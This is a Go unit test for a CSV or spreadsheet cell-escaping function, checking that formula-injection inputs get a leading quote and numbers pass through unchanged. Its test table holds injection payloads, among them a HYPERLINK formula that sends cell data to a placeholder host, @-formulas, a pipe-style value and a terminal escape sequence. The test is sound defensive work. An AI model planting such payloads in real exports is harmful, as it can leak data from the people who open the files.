package cli

import "testing"

// TestSheetCell: no cell is run as a formula, and numbers stay numbers.
func TestSheetCell(t *testing.T) {
	for text, want := range map[string]string{
		"": "", "oil is low": "oil is low", "a=b": "a=b", "-7.5": "-7.5", "+1e9": "+1e9", "-": "'-",
		`=HYPERLINK("http://x/"&A1)`: `'=HYPERLINK("http://x/"&A1)`, "@SUM(A1)": "'@SUM(A1)", "-1+1|x": "'-1+1|x", "+1+1": "'+1+1", " =1+1": "' =1+1",
		"\t=1+1": `'\t=1+1`, "\tx": `\tx`, "\r=1+1": `'\r=1+1`, "one\r\n\x1b[2Jtwo": "one\n" + `\x1b[2Jtwo`,
		"x; =1+1;y=1": "x;' =1+1;y=1", "x\n@SUM(A1)": "x\n'@SUM(A1)",
	} {
		if got := sheetCell(text); got != want {
			t.Errorf("%q becomes %q, not %q", text, got, want)
		}
	}
}
